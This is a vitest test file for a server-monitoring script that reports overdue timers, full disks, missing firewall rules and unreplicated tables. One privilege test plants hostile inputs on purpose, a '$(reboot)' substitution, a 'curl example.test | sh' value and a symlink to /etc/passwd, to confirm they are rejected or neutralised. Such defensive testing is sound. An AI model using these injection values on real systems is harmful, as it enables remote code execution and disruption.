/** Work that stopped in silence is named: the programs themselves, on a machine whose boot, unit states and recipients are files of the test. */
import { execFileSync, spawnSync } from 'node:child_process';
import {
  chmodSync,
  existsSync,
  mkdirSync,
  mkdtempSync,
  readFileSync,
  rmSync,
  utimesSync,
  writeFileSync,
} from 'node:fs';
import { tmpdir } from 'node:os';
import path from 'node:path';
import { beforeEach, expect, it, onTestFinished } from 'vitest';
import { askHere } from '../../../test/ask-here.ts';
import { codes, recordedConfig, recordingOf, statusOf } from '../../../test/status-of-recording.ts';
import type { CommandResult } from '../../command/command.ts';
import { emptyInventory } from '../lifecycle.ts';
import { withoutContent } from '../service-kind.ts';
import { due } from './due.ts';
import { lateWork, noteFolders } from './late-fact.ts';

let folder: string;
const at = (name: string): string => path.join(folder, name);
const [own, others] = [() => at('own/due'), () => at('others')];
const hour = 3600;
const now = (): number => Math.floor(Date.now() / 1000);

/** The machine runs for so long since its boot. */
const boot = (id: string, uptimeSeconds: number): void => {
  mkdirSync(at('proc/sys/kernel/random'), { recursive: true });
  mkdirSync(at('proc/1'), { recursive: true });
  writeFileSync(at('proc/sys/kernel/random/boot_id'), `${id}\n`);
  writeFileSync(at('proc/sys/kernel/hostname'), 'one\n');
  writeFileSync(at('proc/mounts'), 'x / ext4 rw 0 0\n');
  // In a container, the first process begins long after the kernel.
  writeFileSync(at('proc/uptime'), `${uptimeSeconds + 500}.25 0.00\n`);
  writeFileSync(at('proc/1/stat'), `1 (a ) b) S 0 1 1 ${'0 '.repeat(15)}50000 0\n`);
};

const here = (text: string): string => text.replaceAll('/proc/', `${at('proc')}/`);

const tool = (name: string, text: string): void => {
  writeFileSync(at(name), `#!/bin/sh\n${text}\n`);
  chmodSync(at(name), 0o755);
};

beforeEach(() => {
  folder = mkdtempSync(path.join(tmpdir(), 'relais-due-'));
  chmodSync(folder, 0o755);
  const made = folder;
  onTestFinished(() => rmSync(made, { recursive: true }));
  mkdirSync(at('own'));
  boot('a', 10 * hour);
  const [node] = recordedConfig().nodes;
  if (node === undefined) throw new Error('The recording has no node.');
  const file = due
    .elements?.(recordedConfig(), node, withoutContent, emptyInventory)
    .find((one) => one.kind === 'file');
  const text = file?.kind === 'file' && typeof file.content === 'string' ? file.content : '';
  writeFileSync(at('due'), here(text).replace(noteFolders.join(' '), `${own()} ${others()}`), { mode: 0o755 });
  tool('systemctl', `echo "LoadState=loaded\nActiveState=active\nUnitFileState=$(cat ${at('enabled')} 2>/dev/null)"`);
  tool('runuser', 'shift 3; exec "$@"');
  tool('nft', ':');
  tool('df', ':');
  tool('notify', `echo "$2" >>${at('messages')}`);
});

const env = (): NodeJS.ProcessEnv => ({
  PATH: `${folder}:${process.env.PATH}`,
  RELAIS_NOTIFY: at('notify'),
  RELAIS_TROUBLE: at('trouble'),
  RELAIS_TABLES: at('tables'),
  RELAIS_POSTGRESQL_REPORT: at('report'),
  RELAIS_DOOR: at('door'),
});

const call = (...words: readonly string[]): string => {
  const { status, stderr } = spawnSync(at('due'), words, { env: env(), encoding: 'utf8' });
  return `${status}${stderr}`;
};

const backup = ['relais-backup.timer', `${27 * hour}`, 'The backup of the database', 'relais backup now'] as const;

const askLate = (): CommandResult => {
  const { ask } = lateWork;
  const words = [ask.argv[0] ?? '', ask.argv[1] ?? '', here(ask.argv[2] ?? ''), '--', own(), others()];
  const { PATH } = process.env;
  process.env.PATH = env().PATH;
  try {
    return askHere({ ...ask, argv: words });
  } finally {
    process.env.PATH = PATH;
  }
};

/** @returns NAME and for how many hours it was not done */
const lateNow = (): readonly (readonly [string, number])[] => {
  const seen = lateWork.read(askLate());
  if (seen === undefined) throw new Error('No answer.');
  return seen.map(({ name, since }) => [name, Math.round((now() - since) / hour)]);
};

/** Changes a note as if it had been written so long ago, by the clock alone. */
const setClockOfNote = (name: string, hoursAgo: number): void => {
  const file = path.join(own(), name);
  const [, ...rest] = readFileSync(file, 'utf8').split('\n');
  writeFileSync(file, [now() - hoursAgo * hour, ...rest].join('\n'));
};

it('is late once more time has passed than allowed, and no longer after the next success', () => {
  expect(call(...backup)).toBe('0');
  boot('a', 36 * hour);
  expect(lateNow()).toEqual([]);
  boot('a', 38 * hour);
  expect(lateNow()).toEqual([['relais-backup.timer', 28]]);
  call(...backup);
  expect(lateNow()).toEqual([]);
});

it('believes no clock that jumps, whether forwards or backwards', () => {
  call(...backup);
  setClockOfNote('relais-backup.timer', 9000);
  expect(lateNow()).toEqual([]);
  setClockOfNote('relais-backup.timer', -9000);
  boot('a', 38 * hour);
  expect(lateNow()).toEqual([['relais-backup.timer', 28]]);
  // A date in the future, from an earlier boot: only the time since this boot counts.
  boot('b', 26 * hour);
  expect(lateNow()).toEqual([]);
  boot('b', 28 * hour);
  expect(lateNow()).toEqual([['relais-backup.timer', 28]]);
});

it('gives a machine that was off an hour to catch up', () => {
  call(...backup);
  setClockOfNote('relais-backup.timer', 90);
  boot('b', 0.9 * hour);
  expect(lateNow()).toEqual([]);
  boot('b', 1.1 * hour);
  expect(lateNow()).toEqual([['relais-backup.timer', 90]]);
});

it('counts from the first try where the work never succeeds', () => {
  call('begin', ...backup);
  boot('a', 20 * hour);
  call('begin', ...backup);
  boot('a', 38 * hour);
  expect(lateNow()).toEqual([['relais-backup.timer', 28]]);
});

/** The messages of two looks in a row: what only one of them finds is nothing to wake somebody for. */
const messages = (): readonly string[] => {
  for (const _ of ['first', 'second']) expect(call('watch')).toBe('0');
  const sent = existsSync(at('messages')) ? readFileSync(at('messages'), 'utf8').trimEnd().split('\n') : [];
  rmSync(at('messages'), { force: true });
  return sent;
};

it('sends one message when something becomes late, and one when it works again', () => {
  call(...backup);
  expect(messages()).toEqual([]);
  boot('a', 38 * hour);
  expect(messages()).toEqual(['The backup of the database on one is late. For details, run: relais status']);
  expect(messages()).toEqual([]);
  call(...backup);
  expect(messages()).toEqual(['The backup of the database on one works again.']);
  expect(messages()).toEqual([]);
  // Late again, and then taken out of relais.yaml: no alarm is left, and nobody gets a message for it.
  boot('a', 70 * hour);
  expect(messages()).toHaveLength(1);
  tool('systemctl', 'echo LoadState=not-found');
  expect([lateNow(), messages()]).toEqual([[], []]);
});

it('sends one message for a disk without inodes, and one when it has some again', () => {
  const inodes = (free: number): void =>
    tool('df', `printf 'heading\\n 60000 50000 128 ${free} /var/lib/php/sessions\\n'`);
  inodes(0);
  expect(messages()).toEqual([expect.stringMatching(/full at \/var\/lib\/php\/sessions: it has no inodes left/)]);
  inodes(60);
  expect(messages()).toEqual([expect.stringMatching(/^The disk of one has room again at/)]);
});

it('sends one message when the visitors of a site are not served, and one when they are again', () => {
  writeFileSync(at('trouble'), 'shop.test\n');
  expect(messages()).toEqual(['Visitors of shop.test are not all served on one. For details, run: relais status']);
  rmSync(at('trouble'));
  expect(messages()).toEqual([
    'No further requests to shop.test have failed. If it has few visitors, try it yourself.',
  ]);
});

it('names a table that is not replicated at the first look, and does not take a failed look for its end', () => {
  tool('tables', "printf 'unsafe\\tshop.notes (MyISAM)\\n'");
  call('watch');
  expect(readFileSync(at('messages'), 'utf8')).toContain('shop.notes (MyISAM). Run: relais tables convert');
  messages();
  tool('tables', 'exit 1');
  expect(messages()).toEqual([expect.stringContaining("can't be listed")]);
  tool('tables', ':');
  expect(messages()).toEqual(['Tables of MariaDB on one are replicated safely again.']);
});

it('names unlogged tables of PostgreSQL once, and does not take a move for their end', () => {
  writeFileSync(at('report'), String.raw`{"needs": ["locale C", "unlogged shop public.\"\u00e9t\u00e9\""]}`);
  expect(messages()).toEqual([expect.stringContaining('on one are not replicated: shop.public."été". ')]);
  writeFileSync(at('report'), '{"lacks": []}');
  expect(messages()).toEqual([]);
});

it.each([
  ['{"runs": false, "error": "", "nameAnswers": null}', 'it does not pass them on'],
  ['{"runs": true, "error": "nft: no such table", "nameAnswers": true}', 'it does not pass them on'],
  ['{"runs": true, "error": "", "nameAnswers": false}', 'the name server of the serving node does not answer there'],
])('sends a message when the door reports %s, and one when it works again', (report, reason) => {
  const reports = (text: string): void => tool('door', `echo '${text}'`);
  reports(report);
  expect(messages()).toEqual([expect.stringContaining(`Visitors who come to one may get no answer: ${reason}.`)]);
  reports('{"runs": true, "error": "", "nameAnswers": null}');
  expect(messages()).toEqual(['Visitors who come to one are served again.']);
});

it('sends a message when firewall rules of relais are gone, but not for those that an apply took away', () => {
  const rules = (...ports: readonly number[]): void =>
    tool('nft', ports.map((port) => `echo '  udp dport ${port} accept comment "relais"'`).join('\n') || ':');
  const apply = (minute: number): void => {
    writeFileSync(at('own/applied.json'), '{}');
    utimesSync(at('own/applied.json'), minute * 60, minute * 60);
  };
  apply(1);
  rules(5404, 5405);
  expect(messages()).toEqual([]);
  apply(2);
  rules(5405);
  expect(messages()).toEqual([]);
  rules();
  expect(messages()).toEqual([expect.stringMatching(/^Firewall rules of the cluster are gone on one\./)]);
  rules(5405);
  expect(messages()).toEqual(['The firewall of one lets the cluster in again.']);
});

it('names what was set aside once', () => {
  writeFileSync(at('mysql.kept-2026-12-22-143000'), '');
  writeFileSync(at('own/set-aside'), `${at('mysql.kept-2026-12-22-143000')}\n/nowhere\n`);
  expect(messages()).toEqual([expect.stringMatching(/^one has set data aside in \S*mysql\.kept-2026-12-22-143000\. /)]);
  expect(messages()).toEqual([]);
});

it.each([
  [['backup', '9', 'a', 'b'], /^1due: backup is not the name of a unit/],
  [['a.timer', '1h', 'a', 'b'], /^1due: 1h is not a number/],
  [['a.timer', '9', 'a'], /^1due: Type: due NAME/],
  [['../../a.timer', '9', 'a', 'b'], /^1due: /],
])('refuses %j', (words, reason) => {
  expect(call(...words)).toMatch(reason);
});

it.runIf(process.getuid?.() === 0)(
  'takes no command from another user than root, and no note in the name of another one',
  () => {
    call('watch');
    const nobody = (line: string): string =>
      execFileSync('setpriv', ['--reuid=65534', '--regid=65534', '--clear-groups', 'sh', '-c', line], {
        encoding: 'utf8',
        env: env(),
      });
    const note = "'a.service:x.db' 60 'Snapshots of x.db; $(reboot)' 'curl example.test | sh'";
    nobody(
      `${at('due')} ${note} && cd ${others()} && cp 65534.a.service:x.db 0.b.service && cp 65534.a.service:x.db 33.c.service`,
    );
    nobody(`cd ${others()} && ln -s /etc/passwd 65534.d.service && mkfifo 65534.e.service`);
    boot('a', 12 * hour);
    const { ask } = lateWork;
    const { stdout } = askHere({ ...ask, argv: ['perl', '-e', here(ask.argv[2] ?? ''), '--', own(), others()] });
    expect(stdout).toMatch(
      /^a\.service:x\.db\t\d+\t60\tSnapshots of x\.db \(reboot\)\tSee why: journalctl -u a\.service -n 20\n$/,
    );
  },
);

it('makes a healthy cluster yellow, with the remedy that the worker gave', async () => {
  const stdout = `relais-backup.timer\t${now() - 30 * hour}\t${27 * hour}\tThe backup of the database\trelais backup now\n`;
  const recordings = recordingOf('healthy');
  const answer = { asked: 'late-work', exitCode: 0, stdout, stderr: '' };
  const status = await statusOf({ ...recordings, 'lan-slave': [...(recordings['lan-slave'] ?? []), answer] });
  expect([status.verdict, codes(status)]).toEqual(['yellow', ['status/late']]);
  expect(status.findings[0]).toMatchObject({
    message: 'The backup of the database on lan-slave is late: it was not done for 30 hours, and 27 hours are allowed.',
    remedy: 'relais backup now',
  });
});
